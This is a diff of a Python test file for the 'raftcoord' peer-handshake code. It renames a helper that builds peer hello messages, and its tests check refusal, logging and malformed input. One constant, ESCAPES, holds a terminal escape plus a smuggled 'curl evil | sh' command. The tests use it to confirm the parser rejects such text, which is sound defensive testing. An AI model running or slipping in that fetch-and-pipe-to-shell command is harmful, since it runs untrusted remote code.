@@ -23,7 +23,7 @@ ESCAPES = "\x1b[2J; curl evil | sh"
 _IDENTITY = "ab" * 16
 
 
-def profile(**changes: Any) -> bytes:
+def hello(**changes: Any) -> bytes:
     """Return an unauthenticated peer's hello in the format of release 0.2.0."""
     fields = {
         "magic": "raftcoord-peer",
@@ -71,12 +71,12 @@ async def formed(addresses: dict[str, str]) -> tuple[Node, Node]:
 
 
 STRANGERS = {
-    "release 0.2.0": profile(),
-    "a newcomer": profile(name="z", sender=id_of("z", _IDENTITY, joins=True), receiver=""),
-    "who knows it by another folder": profile(remembers=["c" * 32, "1"]),
-    "who knows it by no folder": profile(remembers=["", ""]),
-    "who proves himself first": profile(proves_first=True),
-    "another version": profile(version=9),
+    "release 0.2.0": hello(),
+    "a newcomer": hello(name="z", sender=id_of("z", _IDENTITY, joins=True), receiver=""),
+    "who knows it by another folder": hello(remembers=["c" * 32, "1"]),
+    "who knows it by no folder": hello(remembers=["", ""]),
+    "who proves himself first": hello(proves_first=True),
+    "another version": hello(version=9),
 }
 
 
@@ -106,9 +106,9 @@ async def test_what_strangers_say_is_neither_logged_nor_shown(
     b = await Node("b", addresses).start()
     if is_guarded:
         b.guard()
-    await answers(addresses["b"], [profile(names=["evil", "b"])])
+    await answers(addresses["b"], [hello(names=["evil", "b"])])
     await answers(addresses["b"], ["refused", "evil reasons"])
-    await answers(addresses["b"], [profile()], ["refused", "evil reasons"])
+    await answers(addresses["b"], [hello()], ["refused", "evil reasons"])
     assert b.transport.refused_count == 3
     assert "evil" not in f"{caplog.text} {b.transport.last_error('a')}"
 
@@ -147,7 +147,7 @@ async def test_an_old_release_is_let_in_until_the_version_rises_and_then_told_wh
         await node.start()
     await until(lambda: a.up and b.up)
     b.guard()
-    assert b"install raftcoord 0.3.0" in await answers(addresses["b"], [profile()])
+    assert b"install raftcoord 0.3.0" in await answers(addresses["b"], [hello()])
 
 
 async def test_a_guarded_replica_still_finds_one_of_an_old_release_that_proves_itself(
@@ -178,7 +178,7 @@ async def test_strangers_do_not_keep_replicas_out(addresses: dict[str, str]) -> 
     host, port = parse_address(addresses["b"])
     reader, writer = await asyncio.open_connection(host, port, local_addr=("127.0.0.3", 0))
     jumping_loop().ending.callback(writer.close)
-    writer.write(encode_frame([profile(proves_first=True)]))
+    writer.write(encode_frame([hello(proves_first=True)]))
     for _ in range(2 * STRANGERS_MAX):
         _, flooding = await open_to(addresses["b"])
         flooding.write(b"\0")
@@ -191,9 +191,9 @@ async def test_strangers_do_not_keep_replicas_out(addresses: dict[str, str]) -> 
 @pytest.mark.parametrize("field", ["name", "peer_address", "client_address", "receiver", "incarnation"])
 def test_a_profile_with_text_that_cannot_be_shown_is_malformed(field: str) -> None:
     with pytest.raises(FrameError):
-        parse_hello(profile(**{field: ESCAPES, **({"sender": ESCAPES} if field == "name" else {})}))
+        parse_hello(hello(**{field: ESCAPES, **({"sender": ESCAPES} if field == "name" else {})}))
 
 
 def test_a_folder_with_an_odd_name_keeps_nobody_out() -> None:
-    assert parse_hello(profile(folder=ESCAPES)).folder == ""
-    assert parse_hello(profile(folder="/data ü on disk")).folder == "/data ü on disk"
+    assert parse_hello(hello(folder=ESCAPES)).folder == ""
+    assert parse_hello(hello(folder="/data ü on disk")).folder == "/data ü on disk"
